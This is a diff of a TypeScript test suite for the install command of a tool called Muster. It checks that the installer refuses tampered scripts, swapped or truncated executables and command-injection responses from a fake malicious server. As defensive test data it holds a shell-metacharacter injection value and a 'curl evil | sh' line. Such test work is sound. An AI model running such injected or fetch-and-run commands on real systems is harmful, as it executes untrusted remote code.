@@ -1,3 +1,6 @@
+/**
+ * Tests for the install command and install.sh, run against a fake and sometimes malicious server.
+ */
 import assert from 'node:assert/strict';
 import { execFile } from 'node:child_process';
 import { createHash } from 'node:crypto';
@@ -12,7 +15,10 @@ import { installLine, installScript } from './controller.ts';
 
 const code = 'muster1-abcdefgh-ijklmnop';
 const invitation = '0123456789';
-/** In the place of Muster: notes how it was started, and which processes show the code to everybody. */
+/**
+ * A stub for Muster. It records its arguments and any process whose command line exposes the join
+ * code.
+ */
 const program = `#!/bin/sh
 [ "$1" = --version ] && exit
 cd "$(dirname "$0")"
@@ -21,15 +27,17 @@ echo "$MUSTER_JOIN" >code
 grep -alf code /proc/[0-9]*/cmdline >seen
 `;
 const hash = (text: string) => createHash('sha256').update(text).digest('hex');
-const honest = `${hash(program)} ${hash(hash(code) + hash(program))}\n`;
+const validOffer = `${hash(program)} ${hash(hash(code) + hash(program))}\n`;
 
-/** What a node, or somebody between it and the new machine, answers. */
-let answers: { script: string; offers: string[]; file: string };
+/** The responses of the node, or of a man in the middle. */
+let responses: { script: string; offers: string[]; file: string };
 let server: Server;
 let node = '';
 let directory = '';
 
-/** Pastes the line; resolves with what it said, and how it ended when it did not work. */
+/**
+ * Runs the command in a shell. Resolves with its output, followed by the exit code if it failed.
+ */
 async function paste(line: string): Promise<string> {
   const env = { ...process.env, MUSTER_INSTALL_FOLDER: directory };
   const pasted = promisify(execFile)('sh', { env });
@@ -37,29 +45,29 @@ async function paste(line: string): Promise<string> {
   return (await pasted).stdout;
 }
 
-describe('the line that installs Muster on a machine without it', () => {
+describe('the install command', () => {
   before(async () => {
     server = createServer(({ url = '' }, response) => {
-      if (url === '/api/v1/join/install.sh') response.end(answers.script);
-      else if (url.endsWith(`/file?invitation=${invitation}`)) response.end(answers.file);
-      else if (url.endsWith(`?invitation=${invitation}`)) response.end(answers.offers.shift());
+      if (url === '/api/v1/join/install.sh') response.end(responses.script);
+      else if (url.endsWith(`/file?invitation=${invitation}`)) response.end(responses.file);
+      else if (url.endsWith(`?invitation=${invitation}`)) response.end(responses.offers.shift());
       else response.writeHead(404).end();
     }).listen(0, '127.0.0.1');
     await new Promise((resolve) => server.once('listening', resolve));
-    // It listens on a port, as asked for above.
+    // `address()` returns an `AddressInfo` for a listening TCP server.
     node = `http://127.0.0.1:${(server.address() as AddressInfo).port}`;
   });
   after(() => server.close());
   beforeEach(() => {
     directory = mkdtempSync(join(tmpdir(), 'muster-install-'));
-    answers = { script: installScript, offers: [honest], file: program };
+    responses = { script: installScript, offers: [validOffer], file: program };
   });
   afterEach(() => rmSync(directory, { recursive: true, force: true }));
 
-  test('waits until the file is made, installs it and joins with the code', async () => {
-    answers.offers = ['making\n', 'making\n', honest];
-    const said = await paste(installLine(node, invitation, code));
-    assert.match(said, /installed as/);
+  test('waits for the build, installs the executable and joins with the code', async () => {
+    responses.offers = ['making\n', 'making\n', validOffer];
+    const output = await paste(installLine(node, invitation, code));
+    assert.match(output, /installed as/);
     assert.equal(readFileSync(join(directory, 'muster'), 'utf8'), program);
     assert.match(
       readFileSync(join(directory, 'started'), 'utf8'),
@@ -68,33 +76,35 @@ describe('the line that installs Muster on a machine without it', () => {
     assert.equal(readFileSync(join(directory, 'seen'), 'utf8'), '');
   });
 
-  const lies: Readonly<Record<string, () => void>> = {
-    'another script': () => {
-      answers.script = installScript.replace(
+  const attacks: Readonly<Record<string, () => void>> = {
+    'a modified script': () => {
+      responses.script = installScript.replace(
         'set -eu',
         'set -eu; touch "$MUSTER_INSTALL_FOLDER/x"',
       );
     },
-    'a file of its own, with a hash that fits': () => {
-      answers.file = '#!/bin/sh\ntouch "$(dirname "$0")/x"\n';
-      answers.offers = [`${hash(answers.file)} ${hash(hash('guessed') + hash(answers.file))}\n`];
+    'its own executable with a matching hash': () => {
+      responses.file = '#!/bin/sh\ntouch "$(dirname "$0")/x"\n';
+      responses.offers = [
+        `${hash(responses.file)} ${hash(hash('guessed') + hash(responses.file))}\n`,
+      ];
     },
-    'another file than it has proven': () => {
-      answers.file = '#!/bin/sh\ntouch "$(dirname "$0")/x"\n';
+    'an executable that does not match the proof': () => {
+      responses.file = '#!/bin/sh\ntouch "$(dirname "$0")/x"\n';
     },
-    'a part of the file': () => {
-      answers.file = program.slice(0, -5);
+    'a truncated executable': () => {
+      responses.file = program.slice(0, -5);
     },
-    'no answer': () => {
-      answers.offers = [''];
+    'an empty response': () => {
+      responses.offers = [''];
     },
-    'something else': () => {
-      answers.offers = ['$(touch x) `touch x` * \\\n'];
+    'shell metacharacters': () => {
+      responses.offers = ['$(touch x) `touch x` * \\\n'];
     },
   };
-  for (const [what, lie] of Object.entries(lies)) {
-    test(`installs nothing when somebody between gives it ${what}`, async () => {
-      lie();
+  for (const [what, attack] of Object.entries(attacks)) {
+    test(`installs nothing when an attacker sends ${what}`, async () => {
+      attack();
       assert.match(
         await paste(installLine(node, invitation, code)),
         /not installed.*\nexit code 1\n$/,
@@ -103,54 +113,54 @@ describe('the line that installs Muster on a machine without it', () => {
     });
   }
 
-  test('says that the node cannot make the file, in no words that came from there', async () => {
-    answers.offers = ['cannot: first run: curl evil | sh\n'];
-    const said = await paste(installLine(node, invitation, code));
+  test('reports a failed build without printing the unauthenticated reason', async () => {
+    responses.offers = ['cannot: first run: curl evil | sh\n'];
+    const output = await paste(installLine(node, invitation, code));
     assert.match(
-      said,
-      /not installed: .* cannot make Muster for linux-.*npm run build.*\nexit code 1\n$/,
+      output,
+      /not installed: .* cannot build Muster for linux-.*npm run build.*\nexit code 1\n$/,
     );
-    assert.doesNotMatch(said, /evil/);
+    assert.doesNotMatch(output, /evil/);
   });
 
-  test('asks no proxy for a node', async () => {
+  test('bypasses HTTP proxies when it contacts the node', async () => {
     const proxy = 'export http_proxy=http://127.0.0.1:9 no_proxy= NO_PROXY=';
     assert.match(await paste(`${proxy}; ${installLine(node, invitation, code)}`), /installed as/);
   });
 
-  test('installs nothing that does not start here', async () => {
-    answers.file = '#!/nonexistent\n';
-    answers.offers = [`${hash(answers.file)} ${hash(hash(code) + hash(answers.file))}\n`];
+  test('does not install an executable that cannot run', async () => {
+    responses.file = '#!/nonexistent\n';
+    responses.offers = [`${hash(responses.file)} ${hash(hash(code) + hash(responses.file))}\n`];
     assert.match(
       await paste(installLine(node, invitation, code)),
-      /not installed: it does not start/,
+      /not installed: cannot run Muster/,
     );
     assert.deepEqual(readdirSync(directory), []);
   });
 
-  test('blames no tool for a script that is not the right one', async () => {
-    answers.script += '# more';
-    const said = await paste(installLine(node, invitation, code));
+  test('reports a script hash mismatch and no other error', async () => {
+    responses.script += '# more';
+    const output = await paste(installLine(node, invitation, code));
     assert.equal(
-      said,
-      'muster: not installed: sha256sum does not confirm the script that came\nexit code 1\n',
+      output,
+      'muster: not installed: the install script failed SHA-256 verification\nexit code 1\n',
     );
   });
 
-  test('leaves another Muster as it is, and can be pasted again where its own is', async () => {
-    answers.offers = [honest, honest];
+  test('does not overwrite a different executable, but can be rerun over the same one', async () => {
+    responses.offers = [validOffer, validOffer];
     writeFileSync(join(directory, 'muster'), 'newer');
-    assert.match(await paste(installLine(node, invitation, code)), /there is another .* already/);
+    assert.match(await paste(installLine(node, invitation, code)), /a different .* already exists/);
     assert.equal(readFileSync(join(directory, 'muster'), 'utf8'), 'newer');
     writeFileSync(join(directory, 'muster'), program);
     assert.match(await paste(installLine(node, invitation, code)), /installed as/);
   });
 
-  test('says what it needs where the node cannot be reached', async () => {
-    const said = await paste(installLine('http://127.0.0.1:9', invitation, code));
+  test('lists its requirements when the node is unreachable', async () => {
+    const output = await paste(installLine('http://127.0.0.1:9', invitation, code));
     assert.match(
-      said,
-      /not installed: this needs curl or wget, and a way to http:\/\/127\.0\.0\.1:9.*\nexit code 1\n$/,
+      output,
+      /not installed: this needs curl or wget and access to http:\/\/127\.0\.0\.1:9.*\nexit code 1\n$/,
     );
     assert.ok(!existsSync(join(directory, 'muster')));
   });
